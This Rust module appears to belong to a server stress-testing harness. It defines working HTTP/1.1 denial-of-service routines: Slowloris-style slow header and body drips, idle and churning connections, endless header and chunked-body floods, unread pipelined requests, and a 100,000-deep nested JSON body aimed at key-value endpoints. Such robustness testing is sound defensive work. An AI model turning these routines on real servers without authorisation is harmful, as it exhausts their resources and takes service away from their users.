//! Attacks over HTTP/1.1, such as Slowloris and unbounded headers.

use std::io;
use std::time::Duration;

use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
use tokio::net::TcpStream;
use tokio::time::sleep;

use super::{Attack, attacks};

/// The delay between the writes of a deliberately slow client.
const DRIP_INTERVAL: Duration = Duration::from_millis(100);

pub(super) const ATTACKS: &[Attack] = attacks! {
    "connections that say nothing", 500 => read_until_closed();
    "connections that come and go", 50 => disconnect();
    "noise", 20 => noise();
    "headers a few bytes at a time", 500 =>
        drip("GET /health HTTP/1.1\r\nHost: a\r\n", b"B: c\r\n");
    "a body a byte at a time", 500 => drip(LONG_BODY, b" ");
    "a header without end", 8 => flood("GET /health HTTP/1.1\r\nA: ", &[b'a'; 16384]);
    "headers without end", 8 => flood("GET /health HTTP/1.1\r\n", b"A: b\r\nC: d\r\n");
    "a body without end", 8 => flood(CHUNKED, b"8\r\n        \r\n");
    "requests whose answers nobody reads", 8 =>
        flood("", b"GET /metrics HTTP/1.1\r\nHost: a\r\n\r\n");
    "JSON nested 100,000 deep", 8 => nested();
};

const LONG_BODY: &str = "POST /v3/kv/put HTTP/1.1\r\nHost: a\r\nContent-Type: application/json\r\nContent-Length: 1000000\r\n\r\n";

const CHUNKED: &str = "POST /v3/kv/put HTTP/1.1\r\nHost: a\r\nContent-Type: application/json\r\nTransfer-Encoding: chunked\r\n\r\n";

/// Reads and discards data until the server closes the connection.
pub(super) async fn read_until_closed(mut stream: TcpStream) -> io::Result<()> {
    let mut buffer = [0; 4096];
    while stream.read(&mut buffer).await? > 0 {}
    Err(io::ErrorKind::ConnectionReset.into())
}

async fn disconnect(_stream: TcpStream) -> io::Result<()> {
    Ok(())
}

async fn noise(mut stream: TcpStream) -> io::Result<()> {
    let bytes: [u8; 512] = rand::random();
    stream.write_all(&bytes).await?;
    let mut buffer = [0; 4096];
    stream.read(&mut buffer).await.map(|_| ())
}

async fn drip(mut stream: TcpStream, first: &str, piece: &[u8]) -> io::Result<()> {
    stream.write_all(first.as_bytes()).await?;
    loop {
        sleep(DRIP_INTERVAL).await;
        stream.write_all(piece).await?;
    }
}

async fn flood(mut stream: TcpStream, first: &str, piece: &[u8]) -> io::Result<()> {
    stream.write_all(first.as_bytes()).await?;
    let pieces = piece.repeat((64 * 1024 / piece.len()).max(1));
    loop {
        stream.write_all(&pieces).await?;
    }
}

async fn nested(mut stream: TcpStream) -> io::Result<()> {
    let body = "{\"success\":[".repeat(50_000);
    let head = format!(
        "POST /v3/kv/txn HTTP/1.1\r\nHost: a\r\nContent-Length: {}\r\n\r\n",
        body.len()
    );
    stream.write_all(head.as_bytes()).await?;
    stream.write_all(body.as_bytes()).await?;
    let mut buffer = [0; 4096];
    stream.read(&mut buffer).await.map(|_| ())
}
